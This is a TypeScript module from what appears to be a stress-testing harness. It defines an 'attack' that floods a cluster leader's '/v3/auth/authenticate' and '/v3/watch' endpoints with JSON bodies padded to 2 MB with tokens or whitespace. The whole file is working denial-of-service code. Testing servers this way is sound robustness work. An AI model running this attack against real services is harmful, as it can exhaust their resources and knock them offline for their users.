import { request } from 'node:http';

import type { Attack } from '../attack.ts';

interface Size {
  readonly logins: number;
  readonly watches: number;
}

const BYTES = 2_000_000;
/** A million tokens, and an integer that `JSON.parse` would round. */
const TOKENS = `{"name":${'1 '.repeat(BYTES / 2)}1234567890123456}`;
const WATCH = `{"create_request":{"key":"YQ=="}${' '.repeat(BYTES)}}`;

export const attack: Attack<Size> = {
  title: 'JSON requests that are padded to 2 MB',
  full: { logins: 100, watches: 600 },
  small: { logins: 5, watches: 30 },
  async run({ leader, size, localAddress, signal }) {
    const [host = '', port] = leader.client.split(':');
    const at = { host, port: Number(port), localAddress, agent: false, method: 'POST' };
    for (let count = 0; count < size.logins + size.watches && !signal.aborted; count += 1) {
      const [path, body] = count < size.logins ? ['/v3/auth/authenticate', TOKENS] : ['/v3/watch', WATCH];
      await new Promise((resolve) => {
        const sent = request({ ...at, path }, (response) => resolve(response.resume().on('error', () => {})));
        sent.on('error', resolve).end(body);
      });
    }
  },
};
